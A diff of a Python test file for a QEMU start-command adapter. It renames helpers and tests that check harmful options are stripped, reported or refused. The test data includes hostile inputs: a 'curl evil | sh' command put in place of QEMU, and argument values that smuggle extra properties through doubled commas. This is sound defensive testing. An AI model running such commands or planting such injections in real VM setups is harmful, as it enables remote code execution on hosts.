@@ -4,18 +4,18 @@ import pytest
 from hypothesis import given
 from hypothesis import strategies as st
 
-from dwcp_runtime.vms.hardware import DefinitionError, Wishes
-from dwcp_runtime.vms.start.qemu import adapted
-from dwcp_runtime.vms.start.qemu_hardware import hardware
-from dwcp_runtime.vms.start.start_script import Recipe
+from dwcp_runtime.vms.hardware import DefinitionError, StartOverrides
+from dwcp_runtime.vms.start.qemu import adapt
+from dwcp_runtime.vms.start.qemu_hardware import read_hardware
+from dwcp_runtime.vms.start.start_script import StartScript
 
 DISK = ("-drive", "file=/old/a,if=none,id=a", "-device", "virtio-blk-pci,drive=a,id=vda")
 
 
-def line(*options, program="qemu-system-x86_64", **has):
-    recipe = Recipe()
-    found = adapted(json.dumps([program, *DISK, *options]), ["vda"], Wishes(), recipe, **has)
-    return found, recipe
+def adapt_options(*options, program="qemu-system-x86_64", **flags):
+    script = StartScript()
+    groups = adapt(json.dumps([program, *DISK, *options]), ["vda"], StartOverrides(), script, **flags)
+    return groups, script
 
 
 HARMFUL = {
@@ -89,21 +89,21 @@ HARMLESS = [
 
 
 @given(st.lists(st.sampled_from([*HARMFUL.values(), *HARMLESS]), unique=True))
-def test_of_harmless_and_harmful_options_only_the_harmless_ones_are_taken_over(parts):
-    found, _ = line(*(word for part in parts for word in part))
-    said = [" ".join(words) for words in found]
-    for words in said:
-        assert "evil" not in words
+def test_allowlist_keeps_harmless_options_and_removes_harmful_ones(parts):
+    groups, _ = adapt_options(*(argument for part in parts for argument in part))
+    lines = [" ".join(group) for group in groups]
+    for group in lines:
+        assert "evil" not in group
     for part in parts:
         if part in HARMLESS:
-            assert part in [tuple(words) for words in found]
-    assert sum("vda.qcow2" in words for words in said) == 1
+            assert part in [tuple(group) for group in groups]
+    assert sum("vda.qcow2" in group for group in lines) == 1
 
 
-@pytest.mark.parametrize("what", HARMFUL)
-def test_what_is_not_taken_over_is_named(what):
-    _, recipe = line(*HARMFUL[what])
-    assert recipe.lost or recipe.differences or what in REPLACED
+@pytest.mark.parametrize("case", HARMFUL)
+def test_removed_option_is_reported(case):
+    _, script = adapt_options(*HARMFUL[case])
+    assert script.lost or script.differences or case in REPLACED
 
 
 REPLACED = {
@@ -117,7 +117,7 @@ REPLACED = {
 
 
 @pytest.mark.parametrize(
-    ("program", "runs"),
+    ("program", "expected"),
     [
         ("/usr/bin/qemu-system-aarch64", "qemu-system-aarch64"),
         ("/opt/evil/qemu-system-x86_64", "qemu-system-x86_64"),
@@ -129,38 +129,40 @@ REPLACED = {
         ("qemu-img", None),
     ],
 )
-def test_the_program_is_one_of_qemu_s_own(program, runs):
-    found, recipe = line(program=program)
-    assert found[0] == [runs or "qemu-system-x86_64"]
-    assert recipe.lost == ([] if runs else [f"the program {program} (qemu-system-x86_64 is used instead)"])
+def test_program_that_is_not_qemu_is_replaced_with_the_default(program, expected):
+    groups, script = adapt_options(program=program)
+    assert groups[0] == [expected or "qemu-system-x86_64"]
+    assert script.lost == (
+        [] if expected else [f"the program {program} (qemu-system-x86_64 is used instead)"]
+    )
 
 
-def test_a_shell_in_the_place_of_qemu_has_no_disks_and_starts_nothing():
+def test_shell_command_in_place_of_qemu_is_refused():
     with pytest.raises(DefinitionError, match="has no disk vda"):
-        adapted(json.dumps(["sh", "-c", "curl evil | sh"]), ["vda"], Wishes(), Recipe())
+        adapt(json.dumps(["sh", "-c", "curl evil | sh"]), ["vda"], StartOverrides(), StartScript())
 
 
-def test_firmware_of_packages_stays_and_other_firmware_is_brought_by_a_person():
+def test_packaged_firmware_keeps_its_path_and_other_firmware_becomes_a_local_file():
     code, settings = "/usr/share/OVMF/OVMF_CODE.fd", "/old/web_VARS.fd"
-    found, recipe = line(
+    groups, script = adapt_options(
         "-drive", f"if=pflash,readonly=on,file={code}", "-drive", f"if=pflash,file={settings}"
     )
-    assert found[-2:] == [
+    assert groups[-2:] == [
         ["-drive", f"if=pflash,readonly=on,file={code},format=raw"],
         ["-drive", "if=pflash,file=web_VARS.fd,format=raw"],
     ]
-    assert recipe.needs == [code, "web_VARS.fd"]
+    assert script.prerequisites == [code, "web_VARS.fd"]
 
 
-def test_firmware_behind_block_nodes_stays():
-    found, recipe = line(
+def test_firmware_behind_block_nodes_is_kept():
+    groups, script = adapt_options(
         *("-machine", "q35,pflash0=flash"),
         *("-blockdev", '{"driver":"file","filename":"/usr/share/OVMF/CODE.fd","node-name":"file"}'),
         *("-blockdev", '{"driver":"raw","node-name":"flash","read-only":true,"file":"file"}'),
     )
     file = "file.driver=file,file.filename=/usr/share/OVMF/CODE.fd"
-    assert found[-1] == ["-blockdev", f"driver=raw,node-name=flash,{file},read-only=on"]
-    assert (len(found), recipe.lost) == (5, [])
+    assert groups[-1] == ["-blockdev", f"driver=raw,node-name=flash,{file},read-only=on"]
+    assert (len(groups), script.lost) == (5, [])
 
 
 CODE = "/usr/share/OVMF/OVMF_CODE_4M.fd"
@@ -180,45 +182,47 @@ NODES = (
         NODES,
     ],
 )
-def test_the_chip_that_the_machine_writes_to_has_the_variables_of_the_copy(flash):
-    found, recipe = line(*flash, has_variables=True)
-    said = [each[-1] for each in found]
-    assert sum("nvram.fd" in each for each in said) == 1
-    assert sum(CODE in each for each in said) == 1
-    assert not any("VARS" in each or "/V" in each for each in said)
-    assert recipe.needs == [CODE]
+def test_writable_flash_device_gets_the_replicated_uefi_variables(flash):
+    groups, script = adapt_options(*flash, has_variables=True)
+    values = [each[-1] for each in groups]
+    assert sum("nvram.fd" in each for each in values) == 1
+    assert sum(CODE in each for each in values) == 1
+    assert not any("VARS" in each or "/V" in each for each in values)
+    assert script.prerequisites == [CODE]
 
 
-def test_a_display_that_asked_for_a_password_asks_for_a_new_one():
+def test_console_password_is_replaced_with_a_new_secret():
     old = ("-vnc", "0.0.0.0:1,password=on", "-spice", "port=5900,addr=0.0.0.0")
     secret = ["-object", "secret,id=display-password,file=display-password"]
-    found, _ = line(*old, display_password=True)
-    assert found[-3:] == [
+    groups, _ = adapt_options(*old, display_password=True)
+    assert groups[-3:] == [
         ["-vnc", "127.0.0.1:1,password-secret=display-password"],
         ["-spice", "port=5900,addr=127.0.0.1,password-secret=display-password"],
         secret,
     ]
-    again, recipe = line(*(word for each in found[-3:] for word in each), display_password=True)
-    assert (again[-3:], recipe.lost) == (found[-3:], [])
+    again, script = adapt_options(
+        *(argument for each in groups[-3:] for argument in each), display_password=True
+    )
+    assert (again[-3:], script.lost) == (groups[-3:], [])
 
 
-def test_a_machine_of_a_program_called_kvm_is_not_emulated():
-    assert not hardware(json.dumps(["/usr/bin/kvm", *DISK]), ["vda"]).emulated
+def test_program_named_kvm_implies_hardware_virtualization():
+    assert not read_hardware(json.dumps(["/usr/bin/kvm", *DISK]), ["vda"]).emulated
 
 
 @pytest.mark.parametrize("option", ["virtio,mac=x,bridge=evil", "e1000;evil"])
-def test_a_network_card_is_called_as_one(option):
-    words = ["qemu-system-x86_64", *DISK, "-nic", f"user,model={option.replace(',bridge', ',,bridge')}"]
+def test_invalid_nic_model_or_mac_address_is_refused(option):
+    argv = ["qemu-system-x86_64", *DISK, "-nic", f"user,model={option.replace(',bridge', ',,bridge')}"]
     with pytest.raises(DefinitionError, match="invalid model or MAC address"):
-        hardware(json.dumps(words), ["vda"])
+        read_hardware(json.dumps(argv), ["vda"])
 
 
-def test_a_machine_type_brings_no_words_of_its_own():
-    words = ["qemu-system-x86_64", *DISK, "-machine", "type=virt,,dumpdtb=evil"]
+def test_machine_type_cannot_inject_properties():
+    argv = ["qemu-system-x86_64", *DISK, "-machine", "type=virt,,dumpdtb=evil"]
     with pytest.raises(DefinitionError, match="does not support"):
-        hardware(json.dumps(words), ["vda"])
+        read_hardware(json.dumps(argv), ["vda"])
 
 
 def test_first_value_cannot_become_a_key():
-    found, _ = line("-machine", '{"type":"dumpdtb=file"}', "-vnc", "none,vnc=0.0.0.0:1")
-    assert found[-2:] == [["-machine", "type=dumpdtb=file"], ["-vnc", "none"]]
+    groups, _ = adapt_options("-machine", '{"type":"dumpdtb=file"}', "-vnc", "none,vnc=0.0.0.0:1")
+    assert groups[-2:] == [["-machine", "type=dumpdtb=file"], ["-vnc", "none"]]
